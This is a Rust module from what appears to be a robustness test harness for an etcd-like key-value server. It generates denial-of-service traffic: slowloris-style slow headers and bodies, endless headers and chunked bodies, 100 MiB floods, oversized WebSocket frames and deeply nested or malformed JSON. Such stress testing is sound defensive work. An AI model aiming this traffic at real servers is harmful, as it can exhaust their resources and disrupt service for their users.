//! Attacks with HTTP/1.1 requests: headers and bodies that never end, arrive slowly, are huge, or are deeply nested.

use anyhow::Result;
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};

use super::traffic::{AttackTraffic, repeated};
use super::victim::{Port, Victim};

/// Connections to each port in attacks that send much data.
const FLOODS: usize = 4;
/// Bytes sent on each of them, unless the member closes it earlier.
const FLOOD_BYTES: usize = 100 * 1024 * 1024;
const PIECE_BYTES: usize = 64 * 1024;

fn post(path: &str, headers: &str) -> Vec<u8> {
    format!(
        "POST {path} HTTP/1.1\r\nHost: attack\r\nContent-Type: application/json\r\n{headers}\r\n"
    )
    .into_bytes()
}

/// Requests with an endless list of headers.
pub(super) async fn endless_headers(victim: &Victim) -> Result<AttackTraffic> {
    let line = b"X-Attack: aaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaa\r\n";
    let piece = line.repeat(PIECE_BYTES / line.len());
    let mut traffic = AttackTraffic::default();
    for port in [Port::Plain, Port::Peer] {
        for _ in 0..FLOODS {
            let first = b"GET /version HTTP/1.1\r\nHost: attack\r\n".to_vec();
            let count = FLOOD_BYTES / piece.len();
            traffic.flood(
                victim.connect(port).await?,
                first,
                repeated(piece.clone(), count),
                false,
            );
        }
    }
    Ok(traffic)
}

/// Requests whose first line never ends.
pub(super) async fn endless_header(victim: &Victim) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    for port in [Port::Plain, Port::Peer] {
        for _ in 0..FLOODS {
            let pieces = repeated(vec![b'a'; PIECE_BYTES], FLOOD_BYTES / PIECE_BYTES);
            traffic.flood(victim.connect(port).await?, b"GET /".to_vec(), pieces, false);
        }
    }
    Ok(traffic)
}

/// Requests whose headers stop after the first lines.
pub(super) async fn slow_headers(victim: &Victim, count: usize) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    traffic.add(victim, Port::Plain, count, b"POST /v3/kv/range HTTP/1.1\r\nHost: a\r\n").await?;
    traffic.add(victim, Port::Peer, count / 2, b"POST /raft HTTP/1.1\r\nHost: a\r\n").await?;
    Ok(traffic)
}

/// Requests that stop after the first bytes of the announced body.
pub(super) async fn slow_bodies(victim: &Victim, count: usize) -> Result<AttackTraffic> {
    let head = post("/v3/kv/put", "Content-Length: 1000000\r\n");
    let bytes = [head.as_slice(), b"{\"key\":\"Zm9v\","].concat();
    AttackTraffic::hold(victim, Port::Plain, count, &bytes).await
}

/// Huge bodies of announced length, which hold a single JSON string.
pub(super) async fn large_bodies(victim: &Victim) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    for port in [Port::Plain, Port::Peer] {
        for _ in 0..FLOODS {
            let path = if port == Port::Plain { "/v3/kv/put" } else { "/raft" };
            let head = post(path, &format!("Content-Length: {FLOOD_BYTES}\r\n"));
            let first = [head.as_slice(), b"{\"key\":\"Zm9v\",\"value\":\""].concat();
            let pieces = repeated(vec![b'A'; PIECE_BYTES], FLOOD_BYTES / PIECE_BYTES);
            traffic.flood(victim.connect(port).await?, first, pieces, false);
        }
    }
    Ok(traffic)
}

/// Chunked bodies that never end: blanks before a value, or a value without an end.
pub(super) async fn endless_chunks(victim: &Victim) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    for (path, filler) in [
        ("/v3/kv/put", b' '),
        ("/v3/kv/put", b'7'),
        ("/v3/watch", b' '),
        ("/v3/watch", b'['),
        ("/v3/lease/keepalive", b'9'),
    ] {
        let head = post(path, "Transfer-Encoding: chunked\r\n");
        let mut chunk = format!("{PIECE_BYTES:x}\r\n").into_bytes();
        chunk.resize(chunk.len() + PIECE_BYTES, filler);
        chunk.extend_from_slice(b"\r\n");
        let pieces = repeated(chunk, FLOOD_BYTES / PIECE_BYTES);
        traffic.flood(victim.connect(Port::Plain).await?, head, pieces, false);
    }
    Ok(traffic)
}

/// A request stream on `/v3/watch` that creates one watch after the other and never reads the responses.
pub(super) async fn deaf_gateway_watches(victim: &Victim, count: usize) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    let create = br#"{"create_request":{"key":"bGFyZ2Uv","range_end":"bGFyZ2Uw"}}"#;
    let chunk = [format!("{:x}\r\n", create.len()).as_bytes(), create, b"\r\n"].concat();
    let head = post("/v3/watch", "Transfer-Encoding: chunked\r\n");
    traffic.flood(victim.connect(Port::Plain).await?, head, repeated(chunk, count), true);
    Ok(traffic)
}

/// A request to upgrade to a WebSocket.
fn upgrade(path: &str) -> Vec<u8> {
    format!(
        "GET {path} HTTP/1.1\r\nHost: attack\r\nUpgrade: websocket\r\nConnection: Upgrade\r\n\
         Sec-WebSocket-Version: 13\r\nSec-WebSocket-Key: MDEyMzQ1Njc4OWFiY2RlZg==\r\n\r\n"
    )
    .into_bytes()
}

/// WebSockets that send nothing.
pub(super) async fn silent_websockets(victim: &Victim, count: usize) -> Result<AttackTraffic> {
    AttackTraffic::hold(victim, Port::Plain, count, &upgrade("/v3/watch")).await
}

/// WebSocket messages that never end: in endless fragments, or as a frame of the largest length.
pub(super) async fn endless_websocket_messages(victim: &Victim) -> Result<AttackTraffic> {
    const MASK: [u8; 4] = [0; 4];
    let mut traffic = AttackTraffic::default();
    for (first_frame, later_frame) in [
        // A text message in endless fragments.
        (&[0x01, 0x80][..], Some([0x00, 0xff])),
        // A frame of 2^63 - 1 bytes.
        (&[0x81, 0xff, 0x7f, 0xff, 0xff, 0xff, 0xff, 0xff, 0xff, 0xff], None),
    ] {
        for path in ["/v3/watch", "/v3/kv/put"] {
            let mut socket = victim.connect(Port::Plain).await?;
            socket.write_all(&upgrade(path)).await?;
            let mut head = Vec::new();
            while !head.ends_with(b"\r\n\r\n") {
                head.push(socket.read_u8().await?);
            }
            let mut piece = Vec::new();
            if let Some(frame) = later_frame {
                piece.extend_from_slice(&frame);
                piece.extend_from_slice(&(PIECE_BYTES as u64).to_be_bytes());
                piece.extend_from_slice(&MASK);
            }
            piece.resize(piece.len() + PIECE_BYTES, b' ');
            let first = [first_frame, &MASK].concat();
            traffic.flood(socket, first, repeated(piece, FLOOD_BYTES / PIECE_BYTES), false);
        }
    }
    Ok(traffic)
}

/// Bodies that are deeply nested JSON, invalid UTF-8, or invalid JSON.
pub(super) async fn strange_json(victim: &Victim, count: usize) -> Result<AttackTraffic> {
    const PATHS: [&str; 3] = ["/v3/kv/txn", "/v3/kv/put", "/v3/watch"];
    let nested_txn =
        format!("{}{}", r#"{"success":[{"request_txn":"#.repeat(9_000), "}]}".repeat(9_000));
    let bodies: [Vec<u8>; 6] = [
        b"[".repeat(1_000_000),
        br#"{"a":"#.repeat(200_000),
        nested_txn.into_bytes(),
        [br#"{"key":""#.as_slice(), &[0xff, 0xfe, 0x80, 0xc0], br#""}"#].concat(),
        br#"{"key":"\ud800\udc"}"#.to_vec(),
        br#"{"unknown":"#.iter().copied().chain(b"[".repeat(9_000)).chain(b"]".repeat(9_000)).chain(*b"}").collect(),
    ];
    let mut traffic = AttackTraffic::default();
    for index in 0..count.max(PATHS.len() * bodies.len()) {
        let body = &bodies[index % bodies.len()];
        let path = PATHS[index / bodies.len() % PATHS.len()];
        let head = post(path, &format!("Content-Length: {}\r\n", body.len()));
        traffic.flood(victim.connect(Port::Plain).await?, head, repeated(body.clone(), 1), false);
    }
    Ok(traffic)
}
